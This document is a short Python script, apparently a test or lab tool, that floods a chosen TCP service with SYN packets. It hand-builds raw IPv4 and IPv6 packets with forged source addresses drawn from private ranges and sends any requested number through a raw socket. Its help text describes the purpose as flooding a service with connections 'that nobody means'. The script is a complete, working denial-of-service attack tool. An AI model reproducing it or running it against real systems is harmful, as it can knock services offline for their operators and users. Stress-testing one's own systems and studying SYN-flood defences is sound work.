"""Sends a flood of SYNs from forged addresses. It imports nothing from gale."""

import argparse
import ipaddress
import random
import socket
import struct

SYN = 0x02
HEADER = struct.Struct("!HHIIBBHHH")


def ones_complement_sum(data: bytes) -> int:
    total: int = sum(struct.unpack(f"!{len(data) // 2}H", data))
    total = (total & 0xFFFF) + (total >> 16)
    return (total & 0xFFFF) + (total >> 16)


class Forger:
    """A Forger builds complete IP packets to one destination.

    Each SYN comes from a random address in 10.128.0.0/9 or fdff::/16.
    """

    def __init__(self, address: str, port: int) -> None:
        self.version = ipaddress.ip_address(address).version
        self._to = ipaddress.ip_address(address).packed
        self._port = port
        self._rng = random.Random(1)

    def source(self) -> tuple[bytes, int]:
        bits, size = self._rng.getrandbits(23), 4 if self.version == 4 else 16
        start = b"\x0a" if size == 4 else b"\xfd\xff" + self._rng.randbytes(11)
        return start + (0x800000 | bits).to_bytes(3, "big"), self._rng.randrange(1024, 65536)

    def syn(self) -> bytes:
        source, port = self.source()
        sequence = self._rng.getrandbits(32)
        words = [port, self._port, sequence, 0, 0x50, SYN, 64240, 0, 0]
        pseudo = source + self._to + struct.pack("!HH", socket.IPPROTO_TCP, HEADER.size)
        words[7] = 0xFFFF - ones_complement_sum(pseudo + HEADER.pack(*words))
        return self._ip(source) + HEADER.pack(*words)

    def _ip(self, source: bytes) -> bytes:
        if self.version == 4:  # The kernel fills in the checksum.
            length = 20 + HEADER.size
            return struct.pack("!BBHHHBBH", 0x45, 0, length, 0, 0x4000, 64, socket.IPPROTO_TCP, 0) + source + self._to
        return struct.pack("!IHBB", 6 << 28, HEADER.size, socket.IPPROTO_TCP, 64) + source + self._to


def main() -> None:
    parser = argparse.ArgumentParser(description="flood a service with connections that nobody means")
    parser.add_argument("--at", required=True)
    parser.add_argument("--count", type=int, required=True)
    options = parser.parse_args()
    host, _, port = options.at.rpartition(":")
    forger = Forger(host.strip("[]"), int(port))
    family = socket.AF_INET if forger.version == 4 else socket.AF_INET6
    with socket.socket(family, socket.SOCK_RAW, socket.IPPROTO_RAW) as sock:
        sock.connect((host.strip("[]"), 0))
        for _ in range(options.count):
            sock.send(forger.syn())


if __name__ == "__main__":
    main()
